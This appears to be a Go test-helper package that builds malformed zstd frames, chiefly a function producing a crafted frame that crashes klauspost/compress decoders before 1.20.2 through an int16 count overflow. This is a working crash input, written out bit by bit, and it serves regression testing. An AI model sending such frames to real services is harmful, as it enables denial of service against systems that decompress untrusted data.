// Package zstdtest builds malformed zstd frames (RFC 8878) that no encoder writes.
//
// This package is not part of the promised API, and may change in any release.
package zstdtest

import (
	"bytes"
	"encoding/binary"
	"math/big"
	"math/bits"
	"slices"
)

// accuracyLog is that of the FSE tables for Huffman weights. The format allows at most 6.
const accuracyLog = 15

// CountOverflow returns a frame that makes klauspost/compress panic before version 1.20.2 (GO-2026-6865).
//
// Its first block fills an FSE table. The second gives all states to one symbol. That count overflows an int16, so the
// decoder goes on with the rest of the first table, and reaches a state outside of it.
func CountOverflow() []byte {
	const states = 1 << accuracyLog
	const header = "\x28\xb5\x2f\xfd\x00\x38" // The magic number, no flags, and a window of 128 KiB.

	// After the start bit come the last state and the first. They mean the weights 1 and 2, which is a valid tree.
	twoWeights := binary.LittleEndian.AppendUint32(nil, (states|(states-1))<<accuracyLog)
	valid := append(distribution(0, -1, 11_000, states-11_001), twoWeights...)
	overflowing := append(distribution(0, states), bytes.Repeat([]byte{0xd7, 0xe9, 0xbb}, 30)...)

	return slices.Concat([]byte(header), block(valid, 0), block(overflowing, 1))
}

// distribution encodes how many states each symbol has (section 4.1.1). The count -1 means "less than one".
func distribution(counts ...int) []byte {
	stream, length := new(big.Int), 0
	write := func(value, width int) {
		stream.Or(stream, new(big.Int).Lsh(big.NewInt(int64(value)), uint(length)))
		length += width
	}

	write(accuracyLog-5, 4)
	remaining := 1<<accuracyLog + 1
	for _, count := range counts {
		value := count + 1
		width := bits.Len(uint(remaining))
		shortValues := 1<<width - 1 - remaining
		switch {
		case value < shortValues:
			write(value, width-1)
		case value < 1<<(width-1):
			write(value, width)
		default:
			write(value+shortValues, width)
		}

		if count == 0 {
			write(0, 2) // No further zeros follow.
		}
		remaining -= max(count, -count)
	}

	encoded := stream.FillBytes(make([]byte, (length+7)/8))
	slices.Reverse(encoded)
	return encoded
}

// block returns a compressed block with these Huffman weights, literals of one bit each, and no sequences.
func block(weights []byte, lastBit int) []byte {
	const compressed, streamBytes = 2, 32
	const literalCount = 8*streamBytes - 1

	literals := slices.Concat([]byte{byte(len(weights))}, weights, bytes.Repeat([]byte{0xff}, streamBytes))
	content := slices.Concat(uint24(compressed|literalCount<<4|len(literals)<<14), literals, []byte{0})
	return append(uint24(lastBit|compressed<<1|len(content)<<3), content...)
}

func uint24(v int) []byte { return []byte{byte(v), byte(v >> 8), byte(v >> 16)} }
